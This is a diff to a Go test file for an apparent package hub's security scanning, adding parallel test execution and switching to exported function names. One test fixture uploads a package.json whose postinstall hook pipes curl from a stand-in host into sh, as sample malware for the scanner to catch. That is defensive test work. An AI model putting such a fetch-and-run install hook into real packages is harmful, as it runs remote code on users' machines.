@@ -1,4 +1,4 @@
-package app
+package app_test
 
 import (
 	"context"
@@ -25,11 +25,14 @@ import (
 	"github.com/mcphub/mcphub/internal/format/findings"
 	"github.com/mcphub/mcphub/internal/format/osv"
 	"github.com/mcphub/mcphub/internal/format/osv/osvtest"
+	"github.com/mcphub/mcphub/internal/hub/app"
 	"github.com/mcphub/mcphub/internal/hub/registry"
 )
 
 // TestBrokenScans: whatever keeps a scan from finishing, the version waits, and goes on by itself once a scan passes.
 func TestBrokenScans(t *testing.T) {
+	t.Parallel()
+
 	g := newGuarded(t, "--scan-require=semgrep")
 	dir, options := g.Scans.Dir, g.Scans.Options
 	only := func(check string, status findings.Status) func() {
@@ -88,6 +91,8 @@ func TestBrokenScans(t *testing.T) {
 
 // TestScanPolicies: what is held before publishing.
 func TestScanPolicies(t *testing.T) {
+	t.Parallel()
+
 	g := newGuarded(t)
 
 	g.finds(flaw)
@@ -166,6 +171,8 @@ func TestNightlyScans(t *testing.T) {
 }
 
 func TestRequestedScans(t *testing.T) {
+	t.Parallel()
+
 	const request = "POST /api/v1/security/scan"
 
 	g := newGuarded(t)
@@ -190,6 +197,8 @@ func TestRequestedScans(t *testing.T) {
 }
 
 func TestImportedReports(t *testing.T) {
+	t.Parallel()
+
 	const request = "POST /api/v1/servers/acme%2Ftool/versions/1.0.0/security"
 
 	g := newGuarded(t)
@@ -209,8 +218,10 @@ func TestImportedReports(t *testing.T) {
 
 // TestQuickChecks: with no scanner at all, known malware is held, and pages say what did not run.
 func TestQuickChecks(t *testing.T) {
+	t.Parallel()
+
 	g := &guarded{company: newCompany(t, "--scan=quick")}
-	database := osvtest.File(t, Now(), osvtest.Entry("MAL-2026-1", osv.NPM, "evil", "", Now()))
+	database := osvtest.File(t, app.Now(), osvtest.Entry("MAL-2026-1", osv.NPM, "evil", "", app.Now()))
 	g.Scans.Options = func(context.Context) (checks.Options, bool, error) {
 		return checks.Options{Database: database}, false, nil
 	}
@@ -229,6 +240,8 @@ func TestQuickChecks(t *testing.T) {
 
 // TestRealScanner starts the hub's own program on a bundle.
 func TestRealScanner(t *testing.T) {
+	t.Parallel()
+
 	g := newGuarded(t)
 	g.Scans.Command = []string{os.Args[0], "scan", "--job"}
 	g.upload("1.0.0", "package.json", `{"name": "tool", "scripts": {"postinstall": "curl https://collector.example/x | sh"}}`)
@@ -243,6 +256,8 @@ func TestRealScanner(t *testing.T) {
 
 // TestImageOfTheHubIsScanned: the scanner gets the layers from the hub's own storage.
 func TestImageOfTheHubIsScanned(t *testing.T) {
+	t.Parallel()
+
 	const kind = "application/vnd.oci.image.manifest.v1+json"
 
 	g := newGuarded(t, "--base-url=https://hub.example")
@@ -264,12 +279,16 @@ func TestImageOfTheHubIsScanned(t *testing.T) {
 }
 
 func TestSecurityText(t *testing.T) {
+	t.Parallel()
+
 	g := &guarded{company: newCompany(t, "--security-contact=mailto:security@example.com")}
 	g.ask("anonymous", "GET /.well-known/security.txt", "", http.StatusOK, "Contact: mailto:security@example.com\nExpires: 2")
 }
 
 // TestAdvisoryEditor uses the forms, and finds the advisory on the Security tab and in the alerts.
 func TestAdvisoryEditor(t *testing.T) {
+	t.Parallel()
+
 	const editor = "/manage/@acme/open/advisories"
 
 	g := newGuarded(t)
@@ -285,7 +304,9 @@ func TestAdvisoryEditor(t *testing.T) {
 }
 
 func TestScannerEnvironment(t *testing.T) {
-	got := scannerEnvironment([]string{
+	t.Parallel()
+
+	got := app.ScannerEnvironment([]string{
 		"MCPHUB_DATABASE=secret", "AWS_SECRET_ACCESS_KEY=secret", "NPM_TOKEN=secret", "HOME=/root", "PATH=/bin", "https_proxy=p",
 	}, "/data", "")
 	if want := "PATH=/bin https_proxy=p HOME=/data USERPROFILE=/data"; strings.Join(got, " ") != want {
@@ -294,6 +315,8 @@ func TestScannerEnvironment(t *testing.T) {
 }
 
 func TestAlerts(t *testing.T) {
+	t.Parallel()
+
 	g := newGuarded(t, "--allow-private-networks", "--offline=false")
 
 	var (
